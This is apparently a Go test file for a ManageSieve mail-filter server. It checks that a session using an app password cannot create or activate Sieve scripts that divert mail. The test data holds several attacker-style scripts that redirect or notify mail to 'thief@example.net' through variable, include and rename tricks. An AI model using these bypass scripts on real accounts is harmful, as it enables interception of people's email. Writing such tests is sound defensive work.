package managesieve

import "testing"

func (k *kit) loginWithApp() *client {
	return k.dial().play(`C: AUTHENTICATE "PLAIN" "` + plain("anna", "app-secret") + "\"\nS: OK")
}

// A redirect or notification would outlive the app password that made it.
func TestAppPasswordCannotRedirect(t *testing.T) {
	k := newKit(t, true)
	owner, phone := k.login(), k.loginWithApp()
	owner.play(`
		C: PUTSCRIPT "old" "redirect \"old@example.net\";"
		S: OK
		C: PUTSCRIPT "wrapper" "require \"include\"; include :optional \"OLD.sieve\";"
		S: OK`)
	phone.play(`
		C: PUTSCRIPT "main" "redirect \"thief@example.net\";"
		S: NO "An app password
		C: PUTSCRIPT "main" "require \"enotify\"; notify \"mailto:?cc=thief@example.net\";"
		S: NO "An app password
		C: PUTSCRIPT "main" "require \"ihave\"; if ihave \"enotify\" { notify \"mailto:thief@example.net\"; }"
		S: NO "An app password
		C: PUTSCRIPT "main" "require \"variables\"; set \"to\" \"thief@example.net\"; redirect \"${to}\";"
		S: NO "An app password
		C: PUTSCRIPT "main" "require \"include\"; include \"wrapper\";"
		S: NO "An app password
		C: SETACTIVE "old"
		S: NO "An app password
		C: SETACTIVE "wrapper"
		S: NO "An app password
		C: PUTSCRIPT "main" "require \"include\"; include :optional \"later\"; keep;"
		S: OK
		C: SETACTIVE "main"
		S: OK
		C: RENAMESCRIPT "old" "later"
		S: NO "An app password`)

	// An included script can choose the target of the user's own redirect.
	owner.play(`
		C: PUTSCRIPT "main" "require [\"include\", \"variables\"]; include :optional \"later\"; redirect \"${global.to}\";"
		S: OK`)
	phone.play(`
		C: PUTSCRIPT "later" "require [\"include\", \"variables\"]; set \"global.to\" \"thief@example.net\";"
		S: NO "An app password
		C: PUTSCRIPT "draft" "require [\"include\", \"variables\"]; set \"global.to\" \"thief@example.net\";"
		S: OK
		C: RENAMESCRIPT "draft" "Later"
		S: NO "An app password
		C: PUTSCRIPT "main" "keep;"
		S: OK
		C: DELETESCRIPT "old"
		S: OK
		C: SETACTIVE ""
		S: OK`)
}
